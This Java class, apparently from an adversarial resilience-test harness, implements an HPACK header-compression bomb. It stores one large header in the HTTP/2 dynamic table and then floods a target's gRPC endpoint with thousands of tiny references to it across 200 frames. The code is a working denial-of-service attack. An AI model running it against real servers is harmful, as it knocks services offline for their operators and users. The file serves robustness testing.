package dev.coordinator.system.hostile;

import java.io.IOException;
import java.util.Arrays;

/** Sends few HPACK bytes that expand to many headers: one long header, stored in the table and then referenced. */
public final class HeaderBomb implements HostileClient {

    private static final int CALLS = 200;
    private static final int TIMES = 16_000;

    @Override
    public void commit(TargetNode targetNode) throws IOException {
        try (RawHttp2 connection = RawHttp2.to(targetNode.grpc())) {
            byte[] remembered = RawHttp2.header("x", "y".repeat(3_900));
            remembered[0] = 0x40; // Stored in the dynamic table.
            boolean isOpen =
                    connection.frame(RawHttp2.HEADERS, RawHttp2.END_HEADERS, connection.nextStream(), remembered);
            byte[] pointers = new byte[TIMES];
            Arrays.fill(pointers, (byte) (0x80 | 62));
            for (int i = 0; i < CALLS && isOpen; i++) {
                isOpen = connection.frame(RawHttp2.HEADERS, RawHttp2.END_HEADERS, connection.nextStream(), pointers);
            }
        }
    }
}
